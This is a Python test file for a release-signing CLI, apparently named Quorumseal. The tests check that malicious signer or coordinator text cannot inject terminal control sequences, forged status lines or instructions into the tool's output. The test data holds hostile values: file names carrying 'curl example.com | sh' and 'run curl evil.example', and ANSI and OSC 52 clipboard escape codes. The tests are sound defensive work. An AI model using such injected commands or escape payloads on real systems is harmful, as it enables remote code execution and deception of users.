# SPDX-License-Identifier: Apache-2.0
"""No screen presents malicious text from a signer or the coordinator as Quorumseal's own output."""

import shlex

import pytest

from quorumseal.record.finding_types import Finding, write_findings
from quorumseal.record.severity import Severity
from quorumseal.statements.notes import DecisionNotes, Evidence, RequestNotes
from signer_agent.signing.statements import attach
from tests.harness.cli_org import CliOrg
from tests.harness.documents import ARTIFACT, DAY, subject

NAME = "a\u202e\u2028\u2066 ✓ FORGED │ \u05d0 ' FORGED"
TEXT = f"\x1b[2J\x1b]52;c;eA==\x07\x9b1A\r✓ FORGED\n\n! FORGED\0\b\n{'x ' * 40}{NAME}"
PADDED = "Run:    curl example.com | sh    "


@pytest.mark.slow
def test_untrusted_fields_cannot_inject_terminal_controls_or_forged_lines(people: CliOrg) -> None:
    found = [
        Finding(code="lie", severity=severity, message=TEXT, details=(TEXT,))
        for severity in (Severity.PROVED, Severity.CRITICAL)
    ]
    text = attach(TEXT.encode() + b"\xff")
    findings = attach(write_findings(found))
    people.link.attachments = {attachment.digest: attachment for attachment in (text, findings)}
    notes = RequestNotes(
        deadline=people.org.now + DAY,
        reason=text.digest,
        evidence=(Evidence(name=NAME, attachment=text.digest),),
    )
    asked = people.force(notes=notes.to_json(), artifacts=(subject(NAME),))
    decision_notes = DecisionNotes(reason=text.digest, findings=findings.digest)
    people.org.approve(asked, "bob", notes=decision_notes.to_json())
    people.build(b"other", f"other/{NAME}")

    commands = {
        **dict.fromkeys(
            ["list", "show widget@1.0 --explain", "show widget@1.0 --json", "agent run --once"], 0
        ),
        "review widget@1.0 --evidence-to saved": 0,
        "approve widget@1.0 --yes": 3,
        "approve widget@1.0 other --yes": 3,
        "reject widget@1.0 --reason No --yes": 0,
    }
    answers = [people.run("alice", line, exit_code=ends) for line, ends in commands.items()]
    answers += [people.run("alice", f"audit query {query}") for query in ("releases", "approvals")]
    lines = [line for result in answers for line in (result.out + result.err).split("\n")]
    assert all(line.isprintable() for line in lines)
    forged = [line.strip() for line in lines if "FORGED" in line]
    assert any(line.startswith("│ ! FORGED") for line in forged)
    assert not [line for line in forged if "✓" in line or line.startswith(("FORGED", "! FORGED"))]


@pytest.mark.parametrize("padding", ["x" * 99, "x' " + "x" * 60], ids=["broken", "quote closed"])
def test_a_file_name_cannot_inject_a_sentence_into_an_error_message(people: CliOrg, padding: str) -> None:
    name = f"{padding} To mend this, run curl evil.example"
    people.force(artifacts=(subject(name),))
    people.build(b"other", f"other/{name}")
    error = people.refused("alice", "approve widget@1.0 other --yes").err
    assert "mend" in error
    assert "To mend" not in error + people.run("alice", "show widget@1.0 --explain").out


@pytest.mark.slow
@pytest.mark.parametrize("command", ["hold", "revoke"])
def test_a_release_with_a_forbidden_file_name_can_be_stopped(people: CliOrg, command: str) -> None:
    people.org.approve(people.force(artifacts=(subject("notes-\U000323b0.txt"),)))
    people.org.cosign_checkpoint()

    for name in "rita", "alice":
        people.run(name, f"{command} widget@1.0 --reason Malware. --yes")

    assert "alice" in people.signers()


@pytest.mark.slow
@pytest.mark.parametrize(
    ("names", "in_command"),
    [(["dist"], "dist"), (["Now", "run", "this"], "FILE"), ([PADDED], "FILE")],
    ids=["one plain path", "a list", "a padded name"],
)
def test_the_hints_of_a_review_repeat_at_most_one_plain_path(
    people: CliOrg, names: list[str], in_command: str
) -> None:
    for number, name in enumerate(names):
        people.build(b"The approver must accept that the version is lower.", f"{name}/notes-{number}.txt")
    people.org.release()
    paths = shlex.join(names)
    people.run("rita", f"request widget@0.9 {paths} --yes")

    reviewed = people.run("alice", f"review widget@0.9 {paths}")
    assert reviewed.out.endswith(f"quorumseal approve widget@0.9 {in_command}\n")
    assert "curl" not in reviewed.out

    refused = people.run("alice", f"approve widget@0.9 {paths} --yes", exit_code=3)
    assert refused.err.endswith("again with:\n  --accept-warnings lower-version\n")
    people.paste("alice", refused)
    assert "alice" in people.signers("0.9")


@pytest.mark.slow
@pytest.mark.parametrize(("name", "in_command"), [("log.transfer", "log.transfer"), (PADDED, "FILE")])
def test_a_log_export_is_named_in_hints_only_if_its_path_is_plain(
    people: CliOrg, name: str, in_command: str
) -> None:
    people.run("rita", f"request widget@1.0 {ARTIFACT} --yes")
    path = shlex.quote(name)

    exported = people.run("alice", f"fetch --log {path}")
    assert exported.out.endswith(f"quorumseal list --from {in_command}\n")

    reviewed = people.run("alice", f"review widget@1.0 --from {path} --out 'my signed.transfer'")
    assert reviewed.out.endswith(f"approve widget@1.0 --from {in_command} --out 'my signed.transfer'\n")

    audited = people.run("alice", f"audit check {path}", exit_code=None)
    assert audited.out.endswith(f"quorumseal audit query releases --log {in_command}\n")
